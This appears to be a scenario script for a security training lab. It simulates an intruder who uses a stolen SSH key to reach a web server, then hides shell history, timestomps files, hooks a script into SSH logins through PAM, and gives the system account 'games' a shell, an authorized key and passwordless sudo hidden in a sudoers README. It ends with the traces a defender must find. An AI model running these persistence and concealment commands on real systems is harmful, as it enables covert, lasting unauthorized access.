# A stranger with Ann's key hooks a script into the logins of web-1, gives a system account a shell, a key and sudo, and returns as that account.
# This follows reports of intruders who only secure their access for later. The hook does nothing.
FROM=203.0.113.51 LATER=203.0.113.52 HOOK=/usr/lib/openssh/ssh-session-helper
joins $FROM $LATER
new_key stranger backup@localhost

entry web-1 $FROM $LATER
reached web-1
exposed "$(fingerprint ann)" ann@shop

step web-1 ann yes "$FROM" "logs in from $FROM with Ann's key, and opens a root shell"
session web-1 "$FROM|$LATER|\bgames\b|pam\.d"
lasting web-1 'ssh-session-helper'
login by_key $FROM ann ann web-1 -tt
typed 'unset HISTFILE; w'
typed 'sudo su -'
typed 'unset HISTFILE'
step web-1 root yes 'ssh-session-helper' "leaves $HOOK with the date of its neighbour"
typed "printf '%s\n' '#!/bin/sh' '# This is an inert stand-in for a logger.' >$HOOK; chmod 755 $HOOK; touch -r /usr/lib/openssh/ssh-keysign $HOOK"
step web-1 root yes 'pam\.d/sshd' "has PAM run it at each login"
typed "echo 'session optional pam_exec.so quiet $HOOK' >>/etc/pam.d/sshd; touch -r /etc/pam.d/cron /etc/pam.d/sshd"
step web-1 root yes 'usermod|/etc/passwd' "gives the account games a shell"
typed 'usermod -s /bin/bash games'
step web-1 root yes 'authorized_keys|backup@localhost' "gives it a key"
typed "mkdir -p ~games/.ssh; echo '$(cat "$LAB/keys/stranger.pub")' >~games/.ssh/authorized_keys"
step web-1 root yes 'sudoers' "gives it sudo in the README of sudoers.d, and logs out"
typed "echo 'games ALL=(ALL) NOPASSWD: ALL' >>/etc/sudoers.d/README"
typed exit
logout
close
sleep "$PAUSE"
step web-1 games yes "$LATER" "$LATER tests the new way in"
by_key $LATER stranger games web-1 -n 'sudo -n id' >/dev/null
close
alert web-1 "Integrity checksum changed"

their_addresses $FROM $LATER
stolen_key ann ann "${HOSTS[@]}"
way web-1 line /etc/pam.d/sshd $HOOK or file $HOOK
# The account came with the system, but only the intruder has made it one that can log in.
planted_key stranger games web-1 /usr/games/.ssh/authorized_keys or file /usr/games/.ssh/authorized_keys or account games
left web-1 file /usr/games/.ssh/
way web-1 line /etc/sudoers.d/README 'games ALL='
keeps "the settings of PAM for sshd" has_line web-1 /etc/pam.d/sshd '@include common-auth'
